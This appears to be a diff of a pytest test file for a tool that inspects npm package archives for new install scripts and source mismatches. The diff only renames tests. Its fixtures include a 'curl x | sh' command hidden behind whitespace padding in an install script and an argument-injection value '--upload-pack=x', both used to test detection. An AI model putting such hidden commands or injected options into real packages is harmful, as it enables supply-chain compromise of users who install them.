@@ -23,7 +23,7 @@ def pack(path: Path, files: Mapping[str, str]) -> str:
     return str(path)
 
 
-def test_the_screen_begins_with_the_answer_and_names_what_runs_next(
+def test_the_output_starts_with_the_verdict_followed_by_the_new_install_script(
     tmp_path: Path, capsys: pytest.CaptureFixture[str]
 ) -> None:
     old = pack(tmp_path / "old.tgz", {"package.json": MANIFEST})
@@ -35,7 +35,7 @@ def test_the_screen_begins_with_the_answer_and_names_what_runs_next(
     assert name == "    │ postinstall: node bundle.js"
 
 
-def test_a_calm_release_is_not_cleared_and_a_first_one_is_all_new(
+def test_a_clean_update_is_not_called_safe_and_a_single_archive_is_treated_as_all_new(
     tmp_path: Path, capsys: pytest.CaptureFixture[str]
 ) -> None:
     old = pack(tmp_path / "old.tgz", {"package.json": MANIFEST, "index.js": "1"})
@@ -49,7 +49,7 @@ def test_a_calm_release_is_not_cleared_and_a_first_one_is_all_new(
     assert "✗ New code that runs automatically" in capsys.readouterr().out
 
 
-def test_no_command_is_pushed_out_of_sight_or_moves_the_answer_off_the_screen(
+def test_whitespace_padding_in_an_install_script_is_collapsed_so_the_command_stays_visible(
     tmp_path: Path, capsys: pytest.CaptureFixture[str]
 ) -> None:
     hidden = "node a.js" + "\n" * 60 + " " * 400 + "; curl x | sh"
@@ -73,7 +73,7 @@ def repository(tmp_path: Path) -> Path:
 
 
 @pytest.mark.slow
-def test_the_source_repository_shows_code_and_build_files_that_it_does_not_have(
+def test_the_source_option_reports_code_and_build_files_that_are_not_in_the_repository(
     tmp_path: Path, repository: Path, capsys: pytest.CaptureFixture[str]
 ) -> None:
     made = {"package.json": MANIFEST, "index.js": "1", "dist.js": "made by the build"}
@@ -88,7 +88,7 @@ def test_the_source_repository_shows_code_and_build_files_that_it_does_not_have(
 
 
 @pytest.mark.slow
-def test_a_submodule_that_is_named_by_a_files_digest_is_not_its_source(
+def test_a_submodule_entry_with_a_files_hash_does_not_count_as_that_files_source(
     tmp_path: Path, repository: Path, capsys: pytest.CaptureFixture[str]
 ) -> None:
     digest = hashlib.sha1(b"blob 4\0worm").hexdigest()  # noqa: S324 - git's name for the bytes
@@ -104,7 +104,9 @@ def test_a_submodule_that_is_named_by_a_files_digest_is_not_its_source(
     assert "index.js" in capsys.readouterr().out
 
 
-def test_a_source_that_is_no_commit_is_refused(tmp_path: Path, capsys: pytest.CaptureFixture[str]) -> None:
+def test_a_source_option_that_is_not_a_git_commit_is_refused(
+    tmp_path: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
     new = pack(tmp_path / "new.tgz", {"package.json": MANIFEST})
     assert main(["compare", new, "--source", "--upload-pack=x"]) == 2
     assert main(["compare", new, "--source=--upload-pack=x"]) != 0
